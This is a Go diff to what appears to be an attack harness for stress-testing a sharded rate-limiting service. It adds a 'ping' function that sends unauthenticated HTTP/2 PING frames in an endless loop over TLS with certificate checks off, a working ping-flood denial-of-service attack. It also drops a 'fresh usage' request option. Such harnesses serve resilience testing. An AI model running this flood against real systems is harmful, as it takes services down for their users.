@@ -3,6 +3,7 @@ package main
 import (
 	"context"
 	"crypto/rand"
+	"crypto/tls"
 	"errors"
 	"io"
 	"net/http"
@@ -87,9 +88,8 @@ func (a attacker) setExpiry(ctx context.Context) error {
 	return err
 }
 
-// getFreshUsage has every shard report to shard 0.
-func (a attacker) getFreshUsage(ctx context.Context) error {
-	_, err := a.rules.GetNamespace(ctx, &api.GetNamespaceRequest{Namespace: a.Namespace, Fresh: true})
+func (a attacker) getUsage(ctx context.Context) error {
+	_, err := a.rules.GetNamespace(ctx, &api.GetNamespaceRequest{Namespace: a.Namespace})
 	return err
 }
 
@@ -113,6 +113,28 @@ func (a attacker) askIfReady(ctx context.Context) error {
 
 // loadConsole needs no credential, and the node keeps its connection open.
 func (a attacker) loadConsole(ctx context.Context) error { return get(ctx, a.asStranger, a.node+"/") }
+
+// ping sends HTTP/2 pings, with no credential. They reach no handler.
+func (a attacker) ping(ctx context.Context) error {
+	const (
+		preface = "PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\x00\x00\x00\x04\x00\x00\x00\x00\x00"
+		frame   = "\x00\x00\x08\x06\x00\x00\x00\x00\x00flooding"
+	)
+	dialer := tls.Dialer{Config: &tls.Config{InsecureSkipVerify: true, NextProtos: []string{"h2"}}}
+	conn, err := dialer.DialContext(ctx, "tcp", strings.TrimPrefix(a.node, "https://"))
+	if err != nil {
+		return err
+	}
+	defer conn.Close()
+	defer context.AfterFunc(ctx, func() { conn.Close() })()
+	go io.Copy(io.Discard, conn)
+	pings := strings.Repeat(frame, 500)
+	_, err = io.WriteString(conn, preface)
+	for err == nil {
+		_, err = io.WriteString(conn, pings)
+	}
+	return err
+}
 
 func get(ctx context.Context, over *http.Client, url string) error {
 	req, err := http.NewRequestWithContext(ctx, http.MethodGet, url, nil)
